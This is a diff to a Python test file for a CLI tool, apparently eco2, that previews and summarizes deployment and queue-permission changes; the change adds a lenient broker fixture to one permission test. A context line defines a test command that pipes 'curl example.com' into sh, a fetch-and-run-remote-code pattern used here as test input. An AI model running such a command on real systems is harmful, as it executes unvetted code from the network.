@@ -9,7 +9,7 @@ import pytest
 from eco2._cli.preview.report import summarize_files
 from eco2._engine.events import Events
 from eco2._engine.markers import SECRET, SPECIAL, UNKNOWN
-from tests.common.cli.routine_changes import CELERY_APP, DEPLOYMENT, QUEUE, below, reading, same
+from tests.common.cli.routine_changes import CELERY_APP, DEPLOYMENT, QUEUE, below, lenient_broker, reading, same
 from tests.common.cli.steps import nest, pod, report_of, step
 
 LONG_COMMAND = ["sh", "-c", f"{'true; ' * 50}curl example.com | sh"]
@@ -26,7 +26,7 @@ def test_binding_shows_its_source_key_and_destination(operation: str) -> None:
 
 def test_routine_permission_shows_what_it_gains_and_loses() -> None:
     queues = (same(QUEUE, nest("spec.name", name), name) for name in "abc")
-    text = report_of(*below(CELERY_APP, *queues, reading("worker", ["a"], ["b", "c"]))).text()
+    text = report_of(lenient_broker(), *below(CELERY_APP, *queues, reading("worker", ["a"], ["b", "c"]))).text()
     assert text.startswith("OK")
     assert "to read (b), (c)" in text
     assert "no longer allows worker in the vhost null to read (a)" in text
